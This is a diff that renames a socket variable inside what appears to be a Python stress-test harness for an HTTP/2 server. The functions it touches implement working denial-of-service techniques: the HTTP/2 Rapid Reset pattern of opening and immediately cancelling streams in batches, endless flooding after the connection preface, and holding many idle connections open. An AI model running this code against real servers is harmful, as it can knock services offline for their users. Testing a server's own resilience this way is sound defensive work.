@@ -49,19 +49,19 @@ def h2(kind: int, flags: int, stream: int, body: bytes = b"") -> bytes:
 def send(data: bytes, port: int, until: float) -> None:
     """Connect, send some bytes and read the reply, repeatedly."""
     for _ in left(until):
-        with suppress(OSError), connect(port) as one:
-            one.sendall(data)
-            one.settimeout(0.1)
-            one.recv(64)
+        with suppress(OSError), connect(port) as connection:
+            connection.sendall(data)
+            connection.settimeout(0.1)
+            connection.recv(64)
 
 
 def flood(data: bytes, port: int, until: float) -> None:
     """Send bytes after an HTTP/2 preface without end; reconnect after a disconnection."""
     for _ in left(until):
-        with suppress(OSError), connect(port) as one:
-            one.sendall(PREFACE + h2(4, 0, 0))
+        with suppress(OSError), connect(port) as connection:
+            connection.sendall(PREFACE + h2(4, 0, 0))
             for _ in left(until):
-                one.sendall(data)
+                connection.sendall(data)
 
 
 def rapid_reset(port: int, until: float) -> None:
@@ -80,13 +80,15 @@ def rapid_reset(port: int, until: float) -> None:
     }
     block, cancel = b"".join(header(*field) for field in fields.items()), struct.pack(">I", 8)
     for _ in left(until):
-        with suppress(OSError), connect(port) as one:
-            one.sendall(PREFACE + h2(4, 0, 0))
+        with suppress(OSError), connect(port) as connection:
+            connection.sendall(PREFACE + h2(4, 0, 0))
             for first in range(1, 1_000_000, 200):
                 if time.monotonic() >= until:
                     break
                 streams = range(first, first + 200, 2)
-                one.sendall(b"".join(h2(1, 4, i, block) + h2(3, 0, i, cancel) for i in streams))
+                connection.sendall(
+                    b"".join(h2(1, 4, i, block) + h2(3, 0, i, cancel) for i in streams)
+                )
 
 
 def idle(count: int, first: bytes, port: int, until: float) -> None:
@@ -94,8 +96,8 @@ def idle(count: int, first: bytes, port: int, until: float) -> None:
     with ExitStack() as held:
         with suppress(OSError):
             for _ in range(count):
-                one = held.enter_context(connect(port))
-                one.sendall(first)
+                connection = held.enter_context(connect(port))
+                connection.sendall(first)
         time.sleep(max(0.0, until - time.monotonic()))
 
 
